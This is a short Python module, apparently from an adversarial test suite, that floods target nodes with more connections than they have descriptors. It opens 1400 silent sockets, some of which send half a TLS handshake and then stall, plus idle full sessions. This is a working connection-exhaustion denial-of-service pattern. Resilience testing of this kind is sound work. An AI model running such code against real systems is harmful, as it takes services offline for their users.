"""More connections than a node has descriptors: silent, mid-handshake or idle."""

import asyncio
from collections.abc import Sequence

from hostile.crowd import callers, crowd
from hostile.line import Line, Target

SILENT, WHOLE = 1400, 60
HALF_A_HELLO = bytes.fromhex("16030100c4010000c003034e")


class _Silent:
    def __init__(self, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        self._reader = reader
        self._writer = writer
        self.begun = asyncio.Event()

    @classmethod
    async def connect(cls, target: Target) -> "_Silent":
        return cls(*await asyncio.open_connection(target.host, target.port))

    async def wait(self) -> None:
        self.begun.set()
        if id(self) % 64 < 32:
            self._writer.write(HALF_A_HELLO)
        await self._reader.read(1)
        raise ConnectionError

    def close(self) -> None:
        self._writer.transport.abort()


async def attack(targets: Sequence[Target]) -> None:
    """Connect, and say nothing more."""

    async def idle(line: Line) -> None:
        line.begun.set()
        while True:
            await line.change()

    async with asyncio.TaskGroup() as tasks:
        tasks.create_task(callers(targets, WHOLE, idle))
        tasks.create_task(crowd(targets, SILENT, _Silent.wait, _Silent.connect))
